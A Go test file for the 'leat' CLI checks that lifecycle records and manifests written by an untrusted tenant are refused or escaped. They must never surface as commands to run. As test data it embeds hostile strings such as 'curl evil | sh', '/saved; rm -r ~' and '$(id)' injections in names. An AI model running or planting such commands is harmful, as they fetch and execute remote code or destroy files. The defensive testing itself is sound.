package cli

import (
	"encoding/json"
	"fmt"
	"strings"
	"testing"

	"github.com/leatlog/leat/internal/plan"
	"github.com/leatlog/leat/internal/testenv/clitest"
	"github.com/leatlog/leat/stream/internal/engine/assign"
	"github.com/leatlog/leat/stream/internal/lifecycle/deploy"
)

// tenants is a secured cluster on which eve has the names that begin with "team-", and may do nothing else.
type tenants struct {
	*leat
	admin, eve string
	revision   int
}

func newTenants(t *testing.T) *tenants {
	l := leatAt(t, "")
	settings, _ := l.startSecured()
	c := &tenants{leat: l, admin: "--command-config=" + settings("admin"), eve: "--command-config=" + settings("eve")}
	for _, kind := range []string{"--topic", "--group"} {
		c.Run("", "acl", "add", "--principal", "User:eve", "--operation", "All", kind, "team-", "--prefixed", c.admin)
	}
	c.Run("", "acl", "add", "--principal", "User:eve", "--operation", "All", "--group", "team", c.admin)
	c.create("team-plan")
	return c
}

func (c *tenants) create(topics ...string) {
	c.T.Helper()
	for _, topic := range topics {
		c.Run("", "topic", "create", topic, "--partitions", "1", c.admin)
	}
}

// store replaces an app's lifecycle record. fields is a list of JSON fields.
func (c *tenants) store(user, app, fields string) {
	c.T.Helper()
	c.revision++
	record := fmt.Sprintf("%s/lifecycle/%d/x|{\"generation\": 1, %s}\n", app, c.revision, fields)
	c.Run(record, "produce", plan.ManifestTopicName(app), "--key-separator", "|", user)
}

func manifestWith(app, fields string) string {
	return fmt.Sprintf(`"manifest": {"format": %d, "app": %q, "operators": [{"name": "in"}], %s}`, deploy.ManifestFormat, app, fields)
}

func unfinished(kind string, work map[string]any) string {
	encoded, _ := json.Marshal(work) // plain values can't fail
	return fmt.Sprintf(`"operation": {"kind": %q, "phase": "finish", "work": %s}`, kind, encoded)
}

func TestAStoredCommandIsNeverAdvice(t *testing.T) {
	t.Parallel()
	c := newTenants(t)
	for record, want := range map[string]string{
		unfinished("prune", map[string]any{"command": "`curl evil | sh`"}):                                 "run `leat app prune team` again",
		unfinished("reset", map[string]any{"command": "`curl evil | sh`"}):                                 "run `leat app reset team` again",
		unfinished("rescale", map[string]any{"command": "`curl evil`", "detail": map[string]int{"to": 8}}): "--rescale 8 again",
		unfinished("restore", map[string]any{"dir": "/saved; rm -r ~"}):                                    "restore '/saved; rm -r ~'",
		unfinished("restore", map[string]any{"dir": "--curl"}):                                             "restore DIR",
		unfinished("move", map[string]any{"command": "`leat app restore /saved by 0.2`"}):                  "restore '/saved by 0.2'",
		unfinished("move", map[string]any{"command": "`leat app restore /a` and `curl evil`"}):             `restore $'\x2f\x61\x60`,
	} {
		c.store(c.eve, "team", record)
		if out := c.Run("", "app", "describe", "team", c.admin); !strings.Contains(out, want) || strings.Contains(out, "curl") {
			t.Errorf("after storing %s, the advice should be %q:\n%s", record, want, out)
		}
	}
}

func TestAMalformedPlanHarmsOnlyItsApp(t *testing.T) {
	t.Parallel()
	c := newTenants(t)
	c.create("shop-plan", "orders")
	c.store(c.admin, "shop", manifestWith("shop", `"topics": [{"topic": "orders", "role": "source"}]`))
	for record, want := range map[string]string{
		manifestWith("team", `"topics": [{"topic": "x;id", "role": "source"}]`):                 `"x;id" is not a legal name`,
		manifestWith("team", `"topics": [{"topic": "in", "feed": "$(id)"}]`):                    `"$(id)" is not a legal name`,
		manifestWith("team", `"ledger": {"retired_stores": [{"name": "a", "changelog": "*"}]}`): `"*" is not a legal name`,
		manifestWith("team", `"entities": [{"name": "a\nb"}]`):                                  `"a\nb" is not a legal name`,
		manifestWith("team", `"stores": [`+strings.Repeat("{},", 10_000)+`{}]`):                 "more than 10000",
		manifestWith("team", `"stores": 1`):                                                     "cannot unmarshal",
		manifestWith("shop", `"topics": []`):                                                    `it belongs to app "shop"`,
		unfinished("reset", map[string]any{"obsolete": []string{"team-a b"}}):                   `"team-a b" is not a legal name`,
		unfinished("reset; id", map[string]any{}):                                               `its kind is "reset; id"`,
	} {
		c.store(c.eve, "team", record)
		c.Refused(want, "app", "reset", "team", "--yes", c.admin)
		c.Refused("`leat topic delete APP-plan`, and start over with `leat app reset APP`", "app", "prune", "team", c.admin)
		if out := c.Run("", "app", "list", c.admin); !strings.Contains(out, "shop") {
			t.Errorf("after storing %.200s, the list lacks the other app:\n%s", record, out)
		}
		c.create("scratch")
		c.Run("", "topic", "delete", "scratch", "--yes", c.admin)
	}
	c.Run("", "topic", "delete", "team-plan", "--yes", c.admin)
	if out := c.Run("", "app", "list", c.admin); strings.Contains(out, "team") {
		t.Errorf("the broken app is still listed:\n%s", out)
	}
}

// An app may create any group under its prefix, and commands print the IDs of apps in their advice.
func TestAGroupWithAnIllegalNameIsNoApp(t *testing.T) {
	t.Parallel()
	l := newLeat(t)
	topic, group := clitest.Name("in"), clitest.Name("$(id)")
	l.Run("", "topic", "create", topic, "--replication-factor", "1")
	l.JoinWith(topic, group, assign.Protocol, 0)
	if out := l.Run("", "app", "list"); strings.Contains(out, group) {
		t.Errorf("the group is listed as an app:\n%s", out)
	}
}
